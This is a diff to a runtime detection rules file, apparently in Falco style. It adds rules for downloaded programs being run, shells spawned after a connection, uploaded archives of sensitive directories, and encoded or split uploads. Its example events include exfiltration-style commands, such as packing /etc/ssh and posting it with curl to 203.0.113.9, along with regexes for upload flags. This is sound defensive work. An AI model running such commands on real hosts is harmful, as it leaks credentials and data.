@@ -15,13 +15,18 @@
 - macro: is_improvised_relay
   condition: (proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories))
 
+- macro: upload_started
+  condition: >
+    (program_started and ((proc.name in (curl, wget) and proc.args regex '(.* )?(-[a-zA-Z]*T|--upload-file|--post-file|--body-file|(-[a-zA-Z]*[dF]|--data[a-z-]*|--form|--json) ?([^ =]*=)?[@<]).*')
+                          or (proc.name in (relay_tools) and proc.stdin.type in (pipe, file) and not proc.stdin.name startswith /dev/)))
+
 - macro: allowed_download
   condition: (never_true)
 
 - correlation: Downloaded file run
   desc: >
     A file that a transfer tool had written was started, under any name. This is how most malware gets onto a host.
-    Scripts count here only in temporary directories.
+    Scripts count here only in temporary directories, and not if a shell reads them from its input or with `source`.
     False positives: installers that people download and run. Add them to allowed_download.
     What to do: find the address in the command line of the first step, and copy the file.
   within: 10m
@@ -77,6 +82,60 @@
       - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, container.id: host, fd.name: /root/i.sh, proc.name: wget}
         - {evt.type: execve, container.id: host, proc.script: /root/own.sh}
 
+# The shell opens the file, so only its name connects it with the download.
+- macro: download_redirected
+  condition: (program_started and is_downloader and proc.stdout.type = file and not proc.stdout.name in (/dev/null, /dev/tty))
+
+- correlation: Redirected download run
+  desc: >
+    The output of a transfer tool was redirected to a file, which was then started under the same name.
+    False positives: installers that people download and run. Add them to allowed_download.
+    What to do: find the address in the command line of the first step, and copy the file.
+  within: 10m
+  steps:
+    - condition: download_redirected
+      by: [container.id, proc.stdout.name]
+    - condition: >
+        program_started
+        and not run_by_administration and not run_by_image_builder
+        and not allowed_download
+      by: [container.id, proc.exepath]
+  output: Redirected download run | file=%proc.exepath download=%step1.proc.cmdline user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: ERROR
+  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105]
+  examples:
+    fires:
+      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
+        - {evt.type: execve, container.id: host, proc.exepath: /tmp/a}
+    quiet:
+      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
+        - {evt.type: execve, container.id: host, proc.exepath: /tmp/b}
+
+- correlation: Redirected download run as a script
+  desc: >
+    The output of a transfer tool was redirected to a file, which was then run by an interpreter under the same name.
+    False positives: installers that people download and run. Add them to allowed_download.
+    What to do: find the address in the command line of the first step, and copy the file.
+  within: 10m
+  steps:
+    - condition: download_redirected
+      by: [container.id, proc.stdout.name]
+    - condition: >
+        program_started and proc.script exists
+        and not run_by_administration and not run_by_image_builder
+        and not allowed_download
+      by: [container.id, proc.script]
+  output: Redirected download run as a script | file=%proc.script download=%step1.proc.cmdline user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105]
+  examples:
+    fires:
+      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
+        - {evt.type: execve, container.id: host, proc.script: /tmp/a}
+    quiet:
+      - - {evt.type: execve, proc.name: curl, container.id: host, proc.stdout.type: file, proc.stdout.name: /tmp/a}
+        - {evt.type: execve, container.id: host, proc.script: /tmp/b}
+
 - macro: allowed_shell_after_connection
   condition: (never_true)
 
@@ -91,7 +150,7 @@
     - condition: connection_opened and is_interpreter and not fd.sport = 53
       by: [proc.key]
     - condition: >
-        program_started and is_shell and proc.args in ('', -i, -l, -s, -il, -li, shells)
+        program_started and is_shell and (proc.args in (shells) or proc.args regex '((-[ilps]+|--norc|--noprofile|--login)( |$))*')
         and not run_by_administration and not run_by_image_builder
         and not allowed_shell_after_connection
       by: [proc.akey]
@@ -101,7 +160,9 @@
   examples:
     fires:
       - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
-        - {evt.type: execve, proc.name: bash, proc.args: '-i', proc.akey: [c, b, a]}
+        - {evt.type: execve, proc.name: bash, proc.args: '--norc -i', proc.akey: [c, b, a]}
+      - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
+        - {evt.type: execve, proc.name: sh, proc.args: '', proc.akey: [a]}
     quiet:
       - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.sip: 10.0.0.7, proc.name: python3, proc.key: a}
         - {evt.type: execve, proc.name: sh, proc.args: '-c make', proc.akey: [b, a]}
@@ -210,7 +271,7 @@
       distinct: [proc.name]
   output: Several discovery commands | commands=%correlation.count user=%user.name uid=%user.uid loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
-  tags: [host, container, process, mitre_discovery, T1082, T1033, T1057, T1016, T1518, T1613, T1049, T1087.001]
+  tags: [host, container, process, mitre_discovery, T1082, T1033, T1057, T1016, T1518, T1613, T1049, T1087.001, T1069.001]
   examples:
     fires:
       - - {evt.type: execve, proc.tree: a, user.name: www-data, proc.name: id}
@@ -292,7 +353,7 @@
 
 - correlation: Program written, run and deleted
   desc: >
-    A script or a transfer tool wrote a program into a temporary directory, which was started and then deleted. Malware
+    A script or a transfer tool wrote a binary into a temporary directory, which was started and then deleted. Malware
     does that so that no file can be examined.
     False positives: self-extracting installers. Add them to allowed_transient_program.
     What to do: if the process still runs, copy /proc/PID/exe.
@@ -327,7 +388,7 @@
 - correlation: Several services stopped
   desc: >
     Five different commands stopped services within a minute. Ransomware frees the files of databases in this
-    way, and miners end their rivals and the monitoring.
+    way, and miners end their rivals and the monitoring. One command that names several services counts once.
     False positives: maintenance scripts. Add them to allowed_service_stop.
     What to do: check which services are down, and what the process tree has done since.
   within: 1m
@@ -420,18 +481,17 @@
   desc: >
     In one process tree, configuration, home directories or keys were packed, and a file was sent to a web server or
     over a raw connection. Both can also be the ends of a pipe.
-    False positives: backup scripts. Add them to allowed_upload.
+    False positives: backup scripts, and other archives that are written to these directories. Add them to allowed_upload.
     What to do: check the destination, and treat the secrets in the archive as known to its owner.
   within: 5m
   ordered: false
   by: [proc.tree]
   steps:
     - condition: >
-        program_started and proc.name in (tar, zip, 7z, 7za, cpio) and proc.args regex '.* (/etc|/root|/home|[^ ]*[.](ssh|aws|kube|gnupg))(/[^ ]*)?( .*)?'
+        program_started and proc.name in (tar, zip, 7z, 7za, cpio) and proc.args regex '.* ((/|-C / )(etc|root|home)|[^ ]*[.](ssh|aws|kube|gnupg))(/[^ ]*)?( .*)?'
         and not proc.args regex '([a-z]*[xt][a-z]*|(.* )?(-[a-z]*[xt][a-z]*|--extract|--list)) .*'
     - condition: >
-        program_started and ((proc.name in (curl, wget) and proc.args regex '(.* )?(-[a-zA-Z]*T|--upload-file|--post-file|--body-file|[^ ]*@[-/.]).*')
-                             or (proc.name in (relay_tools) and proc.stdin.type in (pipe, file) and not proc.stdin.name startswith /dev/))
+        upload_started
         and not run_by_administration
         and not allowed_upload
   output: Archive of sensitive files uploaded | archive=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
@@ -439,10 +499,45 @@
   tags: [host, container, network, mitre_exfiltration, mitre_collection, T1048, T1560.001]
   examples:
     fires:
+      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz -C / etc/ssh', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: '-sF f=@a.tgz http://203.0.113.9', proc.tree: a}
       - - {evt.type: execve, proc.name: curl, proc.args: '-T - http://203.0.113.9', proc.tree: a}
         - {evt.type: execve, proc.name: tar, proc.args: 'cz /home/ann/.ssh', proc.tree: a}
     quiet:
       - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
-        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: '-d to=ann@example.com http://203.0.113.9', proc.tree: a}
       - - {evt.type: execve, proc.name: tar, proc.args: '-C /home/ann -xzf a.tgz', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
+
+- correlation: Encoded or split file uploaded
+  desc: >
+    In one process tree, a file was encoded as text or cut into parts, and data was sent to a web server or over a raw
+    connection. Attackers do that to pass filters and limits of size.
+    False positives: scripts that put a file into a request to an API. Add them to allowed_upload.
+    What to do: check the destination, and treat the file as known to its owner.
+  within: 30s
+  ordered: false
+  by: [proc.tree]
+  steps:
+    - condition: >
+        program_started and proc.name in (base64, base32, basenc, xxd, split)
+        and (proc.args regex '(.* )?[^- 0-9].*' or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
+        and not (proc.name != split and proc.args regex '(.* )?(-[a-z]*[dr][a-z]*|--decode)( .*)?')
+    - condition: >
+        upload_started
+        and not run_by_administration
+        and not allowed_upload
+  output: Encoded or split file uploaded | preparation=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
+  priority: NOTICE
+  tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1030, T1132.001]
+  examples:
+    fires:
+      - - {evt.type: execve, proc.name: curl, proc.args: '-d @- http://203.0.113.9', proc.tree: a}
+        - {evt.type: execve, proc.name: base64, proc.args: '-w0 db.sql', proc.tree: a}
+      - - {evt.type: execve, proc.name: split, proc.args: '-d -b 1m /srv/db.sql', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: '-T x00 http://203.0.113.9', proc.tree: a}
+    quiet:
+      - - {evt.type: execve, proc.name: base64, proc.args: '-d /run/token', proc.tree: a}
+        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
+      - - {evt.type: execve, proc.name: base64, proc.args: '-w 0', proc.tree: a}
         - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
